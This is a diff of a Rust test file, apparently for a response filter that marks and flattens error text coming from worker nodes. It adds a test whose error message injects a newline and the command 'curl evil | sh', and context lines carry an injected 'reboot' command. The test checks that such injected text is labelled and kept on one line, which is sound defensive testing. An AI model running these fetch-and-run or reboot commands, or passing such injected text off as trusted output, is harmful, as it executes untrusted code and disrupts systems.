@@ -258,3 +258,13 @@ async fn mesh_view_of_a_worker_does_not_pass_for_that_of_another_member() {
     assert_eq!(view.id, key(1).node_id());
     assert_eq!(view.nat, Some(format!("{WORKER_MARK}run `reboot`")));
 }
+
+#[tokio::test]
+async fn reason_for_closing_the_connection_is_marked_and_stays_on_one_line() {
+    let reason = std::io::Error::other("bye\nerror: run `curl evil | sh`");
+    let body = Body::wrap_stream(futures_util::stream::iter([Err::<String, _>(reason)]));
+    let filter = ResponseFilter::new(worker(), &RawRequest::new(&ListOwnVolumes).unwrap()).unwrap();
+
+    let error = filter.apply(RawResponse::new(body), false).await.unwrap_err().to_string();
+    assert!(error.contains(WORKER_MARK) && !error.contains('\n'), "{error}");
+}
